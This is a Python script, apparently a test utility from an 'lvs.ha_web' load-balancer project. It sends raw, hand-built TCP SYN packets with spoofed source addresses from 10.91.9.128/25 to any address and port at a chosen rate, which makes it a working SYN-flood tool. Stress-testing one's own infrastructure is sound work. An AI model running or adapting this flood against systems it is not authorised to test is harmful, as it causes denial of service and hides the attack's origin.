# SPDX-License-Identifier: GPL-3.0-or-later
# SPDX-FileCopyrightText: The lvs.ha_web authors
"""SYNs that are never completed: syn_flood.py ADDRESS PORT COUNT RATE

They come from 10.91.9.128/25, where no node is.
"""

from __future__ import annotations

import socket
import struct
import sys
import time


def main(address: str, port: int, count: int, rate: int) -> None:
    line, began = socket.socket(socket.AF_INET, socket.SOCK_RAW, socket.IPPROTO_RAW), time.monotonic()
    for number in range(count):
        ends = bytes([10, 91, 9, 128 + number % 100]) + socket.inet_aton(address)
        tcp = struct.pack("!2H2I2H", 1024 + number // 100, port, number, 0, 0x5002, 1024)
        checksum = -(int.from_bytes(ends + tcp, "big") + 26) % 0xFFFF
        header = struct.pack("!6H", 0x4500, 40, 0, 0, 0x4006, 0)
        line.sendto(header + ends + tcp + struct.pack("!2H", checksum, 0), (address, 0))
        if number % 50 == 0:
            time.sleep(max(0.0, began + number / rate - time.monotonic()))
    print(time.monotonic() - began)


if __name__ == "__main__":
    main(sys.argv[1], *map(int, sys.argv[2:]))
